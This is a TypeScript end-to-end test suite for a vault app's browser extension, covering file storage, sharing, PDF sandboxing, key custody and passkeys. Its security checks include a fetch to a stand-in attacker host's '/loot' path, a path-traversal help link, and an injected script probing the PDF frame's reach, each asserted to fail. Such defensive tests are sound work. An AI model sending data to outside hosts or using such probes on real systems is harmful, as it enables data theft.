// Stage: web-extension
/** All that people do in the app, inside the extension. */
import { randomBytes } from "node:crypto";
import { readdirSync, readFileSync } from "node:fs";
import { join } from "node:path";
import { expect, test, vi } from "vitest";
import { ALL_INK, inkOf, pdfOf } from "../../../app/test/harness/pdf.js";
import { BANK, LOGIN, SOURCES, useAcme } from "./acme.js";
import { type BrowserName, BROWSERS, Computer, PATIENT } from "./computer.js";
import { APP, EVIL } from "./host.js";

const PIXEL = Buffer.from("iVBORw0KGgoAAAANSUhEUgAAAAEAAAABCAAAAAA6fptVAAAACklEQVR4nGNYBQAArACrZgvkawAAAABJRU5ErkJggg==", "base64");

// Each story is long.
vi.setConfig({ testTimeout: 900_000 });

const acme = useAcme();

async function atSignIn(name: BrowserName, hasExtension: boolean): Promise<Computer> {
  const computer = await Computer.start(acme, name);
  acme.host.reset(false);
  await computer.browser.visit(APP);
  await computer.browser.sees("Sign in");
  if (hasExtension) {
    await computer.installExtension();
    acme.host.reset(false);
  }
  await computer.signIn();
  return computer;
}

test.each(BROWSERS)("Extension_NewUser_StoresSharesPrintsAndStaysUnlockedWithoutTheHost: %s", async (name) => {
  const computer = await atSignIn(name, true);
  const { browser } = computer;
  await browser.press("Recommended");
  await computer.chooseSecret("Create my vault");
  await browser.sees("Your vault is ready");

  // So large that it passes through the browser's private file system, and goes up in two pieces.
  const passport = Buffer.concat([PIXEL, randomBytes(9 << 20)]);
  await computer.store("passport.png", passport);
  await browser.press("passport.png");
  await computer.until("document.querySelector('main img')?.naturalWidth").toBe(1);
  await browser.press("Download");
  await expect.poll(() => readFileSync(join(computer.downloads, "passport.png")).equals(passport), PATIENT).toBe(true);

  await browser.press("My items");
  // An item's own screen takes a file too, as its new version.
  await computer.until("document.querySelector('h1')?.textContent").toBe("My items");
  await computer.store("lease.pdf", pdfOf(3, APP));
  await browser.press("lease.pdf");
  await expectPdf(computer);

  await browser.visit(BANK);
  await browser.press("Begin");
  await browser.press("Open my app");
  await computer.giveSecret("Unlock");
  await browser.sees("passport.png");
  await browser.fill("Name", "Anna Lindqvist");
  await browser.pickDate("Date of birth", "1990-04-17");
  await browser.fill("Address", "1 Mill Lane");
  await browser.press("Agree and share");
  await browser.press("Continue at bank.example");
  await browser.sees("Welcome, Anna Lindqvist");

  await browser.visit(`${APP}/#/contacts`);
  await computer.giveSecret("Unlock");
  await browser.sees("bank.example");
  await browser.evaluate("void (navigator.clipboard.writeText = async (text) => (window.copied = text))");
  await browser.press("Copy my link");
  await computer.until("window.copied").toContain(`${APP}/#/contacts/add/`);

  await browser.press("Protection");
  await browser.press("This browser");
  await browser.sees("You are using the extension");
  await browser.tick("Stay unlocked in this tab");
  await computer.until("sessionStorage.getItem('stay') !== null").toBe(true);
  await browser.command("refresh");
  await browser.sees("You are using the extension");
  await browser.press("Get a new key");
  await computer.until("document.querySelector('h1')?.textContent").toBe("Get a new key");

  const { page, code } = await computer.makeSheet();
  for (const address of [`${APP}/`, `${APP}/setup/custodians.json`, ...Object.values(SOURCES)]) {
    expect(page).toContain(address);
  }
  await browser.press("Lock");
  await browser.visit(`${APP}/#sheet=${code}`);
  await browser.press("Check the sheet");
  await browser.press("Open the sheet");
  await browser.sees("Choose a new secret");

  expect(await browser.evaluate(`fetch("${EVIL}/loot", { mode: "no-cors" }).then(() => "sent", () => "refused")`)).toBe("refused");
  expect(acme.host.seen).toEqual([]);
});

test.each(BROWSERS)("Extension_LinkToTheHostsHelp_ShowsItsOwnCopyWhichLeadsToTheApp: %s", async (name) => {
  const computer = await atSignIn(name, true);
  const { browser } = computer;

  for (const [link, shown] of [
    ["/help", "/help/index.html"],
    ["/help/..%2Fpdf.html", "/help/index.html"],
    ["/help/sheets.html#make-a-sheet", "/help/sheets.html#make-a-sheet"],
  ]) {
    await browser.visit(BANK);
    await browser.evaluate(`void setTimeout(() => location.assign("${APP}${link}"))`);
    await computer.until("location.pathname + location.hash").toBe(shown);
  }
  await browser.press("Back to the app");

  await browser.sees("Signed in as");
  expect(acme.host.seen).toEqual([]);
});

test.each(BROWSERS)("Extension_AtTheServicesLevel_MovesUpToAKeyFile: %s", async (name) => {
  const computer = await atSignIn(name, true);
  const { browser } = computer;
  await browser.press("Acme Vault keeps my key");
  await browser.press("Create my vault");
  await browser.sees("Your vault is ready");
  await computer.store("note.txt", "The safe is behind the picture.");

  await browser.press("Protection");
  await browser.press("Who keeps my key");
  await browser.press("Change who keeps my key");
  await browser.press("Only I keep my key");
  await browser.press("Continue");
  await browser.press("Download my key");
  const isWhole = (file: string) => file.endsWith(".txt") && readFileSync(join(computer.downloads, file)).length > 0;
  await expect.poll(() => readdirSync(computer.downloads).filter(isWhole), PATIENT).toHaveLength(1);
  const keyFile = join(computer.downloads, readdirSync(computer.downloads).find(isWhole)!);
  await browser.chooseFile(keyFile);
  await browser.press("Replace my key");
  await browser.sees("You have a new key");

  await browser.command("refresh");
  await browser.sees("Choose the key file");
  await browser.chooseFile(keyFile);
  await browser.sees("Only you keep your key");
  await browser.press("My items");
  await browser.press("note.txt");
  await browser.sees("The safe is behind the picture.");
});

test.each(BROWSERS)("Extension_InstalledLater_TakesThePasskeyOfTheHostAndOffersItsOwn: %s", async (name) => {
  const computer = await atSignIn(name, false);
  const { browser } = computer;
  await browser.press("Recommended");
  await computer.chooseSecret("Create my vault");
  await browser.sees("Your vault is ready");
  await computer.addPasskey("From the website");
  await browser.press("Protection");
  await browser.press("This browser");
  await browser.sees("Get it for Firefox");
  expect(await browser.evaluate("[...document.links].map(({ href }) => href)")).toEqual(expect.arrayContaining(Object.values(SOURCES)));

  await computer.installExtension();
  await computer.signIn();
  await browser.press("Unlock with a passkey");
  await browser.sees("Add a passkey for the extension");
  await browser.press("Protection");
  await browser.press("Passkeys");
  await browser.sees("Made at the website");
  await browser.press("Add it now");
  await computer.createPasskey("From the extension");
  await browser.sees("Works only in the extension");
  await browser.press("Lock");
  await browser.press("Unlock with a passkey");
  await browser.sees("Works only in the extension");
  expect(await browser.evaluate("document.body.innerText")).not.toContain("Add a passkey for the extension");

  // On another computer, the person may have only the former passkey.
  await computer.deletePasskey("app.acme.example.invalid");
  await browser.press("Lock");
  await browser.press("Unlock with a passkey");
  await browser.sees("Add a passkey for the extension");
});

/** In Chromium the page is drawn, by a frame that reaches neither the app, its storage, the extension's functions nor the network. */
async function expectPdf(computer: Computer): Promise<void> {
  const { browser } = computer;
  if (computer.name === "firefox") {
    await browser.sees("The extension for Firefox cannot show PDFs");
    return;
  }
  await computer.until(inkOf(1)).toEqual(ALL_INK);
  await browser.command("frame", { id: 0 });
  // The frame's own code tries it, because a driver's script has further rights.
  const code = `const reached = await Promise.all(Object.entries({
    app: () => parent.document,
    storage: () => indexedDB.open("any"),
    functions: () => chrome.runtime.id.length,
    network: () => fetch("${BANK}", { mode: "no-cors" }),
    server: () => fetch("${LOGIN}", { mode: "no-cors" }),
  }).map(([name, reach]) => Promise.resolve().then(reach).then(() => [name], () => [])));
  document.title = "reached:" + reached.flat();`;
  await browser.evaluate(`void document.head.append(Object.assign(document.createElement("script"), {
    type: "module",
    src: URL.createObjectURL(new Blob([${JSON.stringify(code)}], { type: "text/javascript" })),
  }))`);
  await computer.until("document.title").toMatch(/^reached/);
  expect(await browser.evaluate("document.title")).toBe("reached:");
  await browser.command("frame", { id: null });
}
